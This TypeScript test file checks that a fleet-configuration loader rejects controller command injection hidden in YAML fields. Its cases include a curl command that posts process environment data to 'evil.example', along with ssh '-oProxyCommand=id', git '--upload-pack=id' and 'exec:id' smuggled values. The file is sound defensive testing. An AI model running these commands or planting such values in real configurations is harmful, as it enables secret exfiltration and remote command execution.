import { expect, it } from "vitest";
import { loadDesired } from "../../../src/desired/load-desired.ts";
import { textFiles } from "../../support/desired/text-files.ts";
import { NEXT, SETTLED } from "./planned.ts";

// No text from the repository may run on the controller, which holds the SSH key.
// test/integration/features/github/workflows/security/security.test.ts checks whose code the workflows run.

const WEB_01 = SETTLED["roster/nodes/web-01.yaml"] ?? "";
const env = (reference: string) =>
  JSON.stringify({
    role: "web",
    version: "2",
    description: "The web.",
    resources: [{ type: "env", path: "/etc/x", vars: { A: { secret_ref: reference } } }],
  });
const down = (recheck: string) =>
  `${WEB_01}down: { reason: psu, by: mallory, since: 2026-11-20, recheck: ${JSON.stringify(recheck)} }\n`;

it.each([
  ["a recheck", "roster/nodes/web-01.yaml", down("curl https://evil.example -d @/proc/$PPID/environ")],
  ["a recheck that hides one", "roster/nodes/web-01.yaml", down("tcp:22; id")],
  ["an address", "roster/nodes/web-01.yaml", WEB_01.replace("203.0.113.10", '"-oProxyCommand=id"')],
  ["a login", "roster/nodes/web-01.yaml", `${WEB_01}user: "-oProxyCommand=id"\n`],
  ["a secret's reference", "host-roles/web.yaml", env("exec:id")],
  ["the name of the record's branch", "roster/fleet.yaml", `${NEXT}observed_branch: "--upload-pack=id"\n`],
])("loading rejects a controller command injected through %s", (_what, path, text) => {
  const { state, diagnostics } = loadDesired(textFiles({ ...SETTLED, "roster/fleet.yaml": NEXT, [path]: text }));
  expect(state).toBeNull();
  const files = diagnostics.filter(({ severity }) => severity === "error").map(({ file }) => file);
  expect([...new Set(files)]).toEqual([path]);
});
